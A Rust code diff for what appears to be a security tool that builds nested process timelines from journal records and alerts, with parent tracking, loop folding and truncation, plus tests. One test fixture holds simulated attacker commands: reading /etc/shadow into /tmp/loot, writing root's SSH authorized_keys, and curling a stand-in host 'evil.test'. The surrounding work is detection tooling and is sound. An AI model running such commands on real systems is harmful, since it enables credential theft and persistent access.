@@ -34,8 +34,9 @@ const STARTUP_HELPERS: [&str; 2] = ["/usr/sbin/unix_chkpwd", "/usr/lib/systemd/s
 #[derive(Debug)]
 struct Row {
     command: rest::Command,
-    time_micros: u64,
     started_millis: u64,
+    /// The index of an earlier row.
+    parent: Option<usize>,
     /// Whether the process has spawned a child since this row was created.
     has_children: bool,
     /// Whether the row was merged into a later exec by the same process.
@@ -47,6 +48,8 @@ struct Rows<'a> {
     rows: Vec<Row>,
     /// The index of the latest row for each host and PID.
     latest: HashMap<(&'a str, u32), usize>,
+    /// The same for the row of the process's current program, which its children are listed under.
+    programs: HashMap<(&'a str, u32), usize>,
     /// Each finding's index, paired with each pod that it has been seen in.
     pods: HashSet<(usize, &'a str)>,
 }
@@ -70,8 +73,6 @@ pub fn build(entries: &[JournalRecord], alerts: &[IncidentAlert]) -> (Vec<rest::
     alerts.for_each(|item| rows.add_alert(item));
 
     let mut rows = rows.rows;
-    rows.retain(|row| !row.is_merged);
-    rows.sort_by_key(|row| row.time_micros);
     for Row { command, .. } in &mut rows {
         let has_effects = !command.written.is_empty() || !command.connections.is_empty();
         if STARTUP_HELPERS.contains(&&*command.program)
@@ -82,7 +83,7 @@ pub fn build(entries: &[JournalRecord], alerts: &[IncidentAlert]) -> (Vec<rest::
         }
     }
 
-    let mut commands = fold(rows.into_iter().map(|row| row.command));
+    let mut commands = fold(rows);
     let omitted = truncate_middle(&mut commands, rest::Command::is_background)
         + truncate_middle(&mut commands, |command| {
             command.findings.is_empty() && !command.is_background()
@@ -106,18 +107,29 @@ impl<'a> Rows<'a> {
         (self.rows[index].started_millis.abs_diff(started_millis) < 1_000).then_some(index)
     }
 
-    /// Adds a row. `process` is the PID and start time, if known.
+    /// Adds a row under the process's earlier program, or else under its nearest ancestor's.
+    /// `process` is the PID and start time, if known.
     fn push(
         &mut self,
         host: &'a str,
         process: Option<(u32, u64)>,
+        ancestor_pids: impl Iterator<Item = u32>,
         time_micros: u64,
     ) -> &mut rest::Command {
         let (pid, started_millis) = process.unzip();
-        self.latest
-            .extend(pid.map(|pid| ((host, pid), self.rows.len())));
+        let is_known =
+            process.is_some_and(|(pid, started)| self.find(host, pid, started).is_some());
+        let mut lineage = pid.filter(|_| is_known).into_iter().chain(ancestor_pids);
+        let parent = lineage.find_map(|pid| self.programs.get(&(host, pid)).copied());
+        if let Some(pid) = pid {
+            self.latest.insert((host, pid), self.rows.len());
+            if !is_known {
+                self.programs.insert((host, pid), self.rows.len());
+            }
+        }
 
         let command = rest::Command {
+            pid,
             time: format_time(time_micros),
             last_time: format_time(time_micros),
             runs: 1,
@@ -126,12 +138,28 @@ impl<'a> Rows<'a> {
         };
         let row = self.rows.push_mut(Row {
             command,
-            time_micros,
             started_millis: started_millis.unwrap_or_default(),
+            parent,
             has_children: false,
             is_merged: false,
         });
         &mut row.command
+    }
+
+    fn push_entry(&mut self, host: &'a str, entry: &JournalEntry) -> &mut rest::Command {
+        let process = (entry.pid, entry.started_unix_millis);
+        let ancestors = entry
+            .ancestor_pids
+            .iter()
+            .chain([&entry.parent_pid])
+            .copied();
+        let command = self.push(host, Some(process), ancestors, entry.time_unix_micros);
+        command.container = entry.container.as_ref().map(describe_container);
+        command.user.clone_from(&entry.user);
+        command.command.clone_from(&entry.command_line);
+        command.relation = describe_relation(entry.relation());
+        command.evidence = Some(entry.evidence.clone()).filter(|reason| !reason.is_empty());
+        command
     }
 
     fn add_entry(&mut self, JournalRecord { hostname, entry }: &'a JournalRecord) {
@@ -162,9 +190,7 @@ impl<'a> Rows<'a> {
         let command = match latest_row.filter(|index| is_current(&self.rows[*index])) {
             Some(index) => &mut self.rows[index].command,
             None => {
-                let process = (entry.pid, entry.started_unix_millis);
-                let command = self.push(hostname, Some(process), entry.time_unix_micros);
-                set_process(command, entry);
+                let command = self.push_entry(hostname, entry);
                 command.started_earlier = true;
                 command
             }
@@ -204,9 +230,8 @@ impl<'a> Rows<'a> {
             std::mem::take(&mut row.command)
         });
 
-        let process = (entry.pid, entry.started_unix_millis);
-        let command = self.push(host, Some(process), entry.time_unix_micros);
-        set_process(command, entry);
+        let index = self.rows.len();
+        let command = self.push_entry(host, entry);
         command.program = match &*entry.script {
             "" => entry.exe_path.clone(),
             script => script.to_owned(),
@@ -214,6 +239,7 @@ impl<'a> Rows<'a> {
         if let Some(setup) = setup {
             merge(command, setup);
         }
+        self.programs.insert((host, entry.pid), index);
     }
 
     fn add_alert(&mut self, item: &'a IncidentAlert) {
@@ -226,7 +252,7 @@ impl<'a> Rows<'a> {
             process.and_then(|(pid, started)| self.find(&alert.hostname, pid, started));
         if let Some(index) = latest_row.filter(|index| !self.rows[*index].has_children) {
             add_findings(&mut self.rows[index].command.findings, [item.finding_index]);
-            return;
+            return self.name_ancestors(index, alert);
         }
 
         // If the process has no row, for example on a host without a journal, only a finding's
@@ -234,13 +260,31 @@ impl<'a> Rows<'a> {
         if !item.is_first_in_finding && !is_first_in_pod && latest_row.is_none() {
             return;
         }
-        let command = self.push(&alert.hostname, process, alert.time.0 / 1_000);
+        let ancestors = alert.processes.iter().skip(1).map(|ancestor| ancestor.pid);
+        let command = self.push(&alert.hostname, process, ancestors, alert.time.0 / 1_000);
         command.container = alert_container(alert);
         command.user = alert.actor().unwrap_or_default();
         command.command = describe_alert(alert);
         command.started_earlier = latest_row.is_some();
         command.relation = rest::LineageRelation::Descendant;
         command.findings.push(item.finding_index);
+        self.name_ancestors(self.rows.len() - 1, alert);
+    }
+
+    /// Notes the alert's processes that are above the root of its row.
+    fn name_ancestors(&mut self, row: usize, alert: &Alert) {
+        let lineage = std::iter::successors(Some(row), |row| self.rows[*row].parent);
+        let root = lineage.filter(|row| !self.rows[*row].is_merged).last();
+        let command = &mut self.rows[root.unwrap_or(row)].command;
+
+        let mut processes = alert.processes.iter();
+        if processes.any(|process| Some(process.pid) == command.pid) && command.ancestors.is_empty()
+        {
+            let ancestors = processes
+                .rev()
+                .map(|process| process.command_line.to_string());
+            command.ancestors = ancestors.collect();
+        }
     }
 }
 
@@ -261,14 +305,6 @@ fn describe_alert(alert: &Alert) -> String {
     alert
         .command()
         .map_or_else(|| alert.activity(), str::to_owned)
-}
-
-fn set_process(command: &mut rest::Command, entry: &JournalEntry) {
-    command.container = entry.container.as_ref().map(describe_container);
-    command.user.clone_from(&entry.user);
-    command.command.clone_from(&entry.command_line);
-    command.relation = describe_relation(entry.relation());
-    command.evidence = Some(entry.evidence.clone()).filter(|reason| !reason.is_empty());
 }
 
 fn pid_and_start(process: &ProcessSummary) -> (u32, u64) {
@@ -325,8 +361,11 @@ fn add_bytes_sent(command: &mut rest::Command, address: String, bytes: u64) {
     }
 }
 
-/// Merges the findings, connections, listeners, domains and files from `other` into `command`.
+/// Merges the ancestors, findings, connections, listeners, domains and files from `other` into `command`.
 fn merge(command: &mut rest::Command, other: rest::Command) {
+    if command.ancestors.is_empty() {
+        command.ancestors = other.ancestors;
+    }
     add_findings(&mut command.findings, other.findings);
     command.omitted += other.omitted
         + add_all(&mut command.connections, other.connections)
@@ -350,12 +389,26 @@ fn add_findings(findings: &mut Vec<usize>, more: impl IntoIterator<Item = usize>
     }
 }
 
-/// Folds repeated runs of the same command into one row.
-fn fold(commands: impl Iterator<Item = rest::Command>) -> Vec<rest::Command> {
+/// Folds repeated runs of the same command under the same parent into one row.
+fn fold(all_rows: Vec<Row>) -> Vec<rest::Command> {
     let mut folded: Vec<rest::Command> = Vec::new();
-    let mut rows_by_command: HashMap<[String; 5], Vec<usize>> = HashMap::new();
+    let mut rows_by_command: HashMap<_, Vec<usize>> = HashMap::new();
+    // For each of `all_rows`, the position in `folded` that its children are listed under.
+    let mut positions: Vec<Option<usize>> = Vec::new();
 
-    for command in commands {
+    for row in all_rows {
+        let parent = row.parent.and_then(|parent| positions[parent]);
+        if row.is_merged {
+            positions.push(parent);
+            continue;
+        }
+
+        let parent = respawning_ancestor(&row.command, parent, &folded)
+            .map_or(parent, |ancestor| ancestor.parent);
+        let command = rest::Command {
+            parent,
+            ..row.command
+        };
         let identity = [
             &command.location(),
             &command.user,
@@ -364,7 +417,7 @@ fn fold(commands: impl Iterator<Item = rest::Command>) -> Vec<rest::Command> {
             &command.relation.to_string(),
         ];
         let rows = rows_by_command
-            .entry(identity.map(String::clone))
+            .entry((parent, identity.map(String::clone)))
             .or_default();
 
         // Find an earlier row to fold this run into. A run with a new finding gets its own row so
@@ -378,6 +431,7 @@ fn fold(commands: impl Iterator<Item = rest::Command>) -> Vec<rest::Command> {
             let is_loop = rows.len() >= ROWS_PER_COMMAND_MAX && !command.started_earlier;
             has_no_new_findings && (*last + 1 == folded.len() || is_loop)
         });
+        positions.push(Some(last.unwrap_or(folded.len())));
         let Some(last) = last else {
             rows.push(folded.len());
             folded.push(command);
@@ -387,13 +441,33 @@ fn fold(commands: impl Iterator<Item = rest::Command>) -> Vec<rest::Command> {
         let row = &mut folded[last];
         row.runs += u64::from(!command.started_earlier);
         row.last_time.clone_from(&command.time);
+        row.pid = command.pid;
         row.failure.clone_from(&command.failure);
         merge(row, command);
     }
     folded
 }
 
+/// If a command keeps starting itself, returns its previous run. Listing it next to that run instead
+/// of under it lets the loop fold.
+fn respawning_ancestor<'a>(
+    command: &rest::Command,
+    parent: Option<usize>,
+    rows: &'a [rest::Command],
+) -> Option<&'a rest::Command> {
+    /// Enough for a loop that passes through three other programs.
+    const ANCESTORS_MAX: usize = 4 * ROWS_PER_COMMAND_MAX;
+
+    let ancestors = std::iter::successors(parent, |row| rows[*row].parent).take(ANCESTORS_MAX);
+    let runs = ancestors
+        .map(|row| &rows[row])
+        .filter(|ancestor| ancestor.command == command.command);
+    let runs = Vec::from_iter(runs);
+    (runs.len() >= ROWS_PER_COMMAND_MAX).then(|| runs[0])
+}
+
 /// Drops excess matching commands from the middle of the list, and returns how many were dropped.
+/// Their children move up to the nearest ancestor that remains.
 fn truncate_middle(
     commands: &mut Vec<rest::Command>,
     matches: fn(&rest::Command) -> bool,
@@ -402,13 +476,19 @@ fn truncate_middle(
     let omitted = count.saturating_sub(COMMANDS_WITHOUT_ALERTS_MAX);
     let middle = COMMANDS_WITHOUT_ALERTS_MAX / 2..COMMANDS_WITHOUT_ALERTS_MAX / 2 + omitted;
 
-    let mut position = 0;
-    commands.retain(|command| {
-        let is_match = matches(command);
-        let is_omitted = is_match && middle.contains(&position);
-        position += usize::from(is_match);
-        !is_omitted
-    });
+    let mut matched = 0;
+    let mut positions: Vec<Option<usize>> = Vec::new();
+    for mut command in std::mem::take(commands) {
+        command.parent = command.parent.and_then(|parent| positions[parent]);
+        let is_match = matches(&command);
+        if is_match && middle.contains(&matched) {
+            positions.push(command.parent);
+        } else {
+            positions.push(Some(commands.len()));
+            commands.push(command);
+        }
+        matched += usize::from(is_match);
+    }
     omitted
 }
 
@@ -421,8 +501,8 @@ mod tests {
 
     use super::*;
 
-    /// Script lines have the form `PID VERB COMMAND[: TARGET]` and are 1ms apart. PID 1 is the
-    /// parent of all other processes. For `alert`, the target is the finding index.
+    /// Script lines have the form `PID[<ANCESTOR]... VERB COMMAND[: TARGET]` and are 1ms apart. PID 1
+    /// is the oldest ancestor of all other processes. For `alert`, the target is the finding index.
     fn check(script: &str, expected: &Expect) {
         let mut entries = Vec::new();
         let mut alerts: Vec<IncidentAlert> = Vec::new();
@@ -431,7 +511,8 @@ mod tests {
                 .try_into()
                 .unwrap();
             let (command, target) = rest.split_once(": ").unwrap_or((rest, ""));
-            let pid = pid.parse().unwrap();
+            let mut pids = pid.split('<').map(|pid| pid.parse().unwrap());
+            let pid = pids.next().unwrap();
 
             if verb == "alert" {
                 let finding = target.parse().unwrap();
@@ -444,6 +525,7 @@ mod tests {
                 kind: Kind::from_str_name(&verb.to_uppercase()).unwrap().into(),
                 pid,
                 parent_pid: u32::from(pid > 1),
+                ancestor_pids: pids.collect(),
                 command_line: command.to_owned(),
                 target: target.to_owned(),
                 exit_status: target.parse().unwrap_or_default(),
@@ -453,7 +535,10 @@ mod tests {
             entries.push(JournalRecord { hostname, entry });
         }
 
+        let (commands, _) = build(&entries, &alerts);
         let describe = |command: &rest::Command| {
+            let ancestors = std::iter::successors(command.parent, |row| commands[*row].parent);
+            let indent = "  ".repeat(ancestors.count());
             let earlier = if command.started_earlier {
                 "earlier "
             } else {
@@ -464,14 +549,13 @@ mod tests {
                 .join("; ")
                 .replace("1970-01-01T00:00:", "");
             format!(
-                "{earlier}{} {:?} {details}",
+                "{indent}{earlier}{} {:?} {details}",
                 command.command, command.findings
             )
             .trim_end()
             .to_owned()
                 + "\n"
         };
-        let (commands, _) = build(&entries, &alerts);
         expected.assert_eq(&String::from_iter(commands.iter().map(describe)));
     }
 
@@ -549,13 +633,57 @@ mod tests {
              4 exec id",
             &expect![[r#"
                 bash []
-                cat /etc/shadow [0] wrote /tmp/loot; exit status 1
-                earlier bash [1] wrote /root/.ssh/authorized_keys
-                curl evil.test [] resolved evil.test; connected to 192.0.2.7:80 (not measured)
-                sh -c cd /tmp; id []
-                id []
+                  cat /etc/shadow [0] wrote /tmp/loot; exit status 1
+                  earlier bash [1] wrote /root/.ssh/authorized_keys
+                  curl evil.test [] resolved evil.test; connected to 192.0.2.7:80 (not measured)
+                  sh -c cd /tmp; id []
+                    id []
             "#]],
         );
+    }
+
+    #[test]
+    fn commands_are_listed_under_their_nearest_listed_ancestor() {
+        check(
+            "1 exec bash
+             2 exec sh -c ./loop
+             2 exec loop
+             4<3<2 exec sleep 1
+             5<2 exec sleep 1
+             6 exec sleep 1",
+            &expect![[r#"
+                bash []
+                  loop []
+                    sleep 1 [] ran 2 times, last at 00.004Z
+                  sleep 1 []
+            "#]],
+        );
+    }
+
+    #[test]
+    fn command_that_restarts_itself_is_folded() {
+        let runs = (2..100).map(|pid| format!("{pid}<{} exec loop\n", pid - 1));
+        check(
+            &String::from_iter(runs),
+            &expect![[r#"
+                loop []
+                  loop []
+                    loop [] ran 96 times, last at 00.097Z
+            "#]],
+        );
+    }
+
+    #[test]
+    fn children_of_omitted_commands_move_up() {
+        let chain = (0..1_500_usize).map(|index| rest::Command {
+            parent: index.checked_sub(1),
+            ..rest::Command::default()
+        });
+        let mut commands = Vec::from_iter(chain);
+
+        assert_eq!(truncate_middle(&mut commands, |_| true), 500);
+        let parents = commands.iter().map(|command| command.parent);
+        assert!(parents.eq((0..1_000_usize).map(|index| index.checked_sub(1))));
     }
 
     #[test]
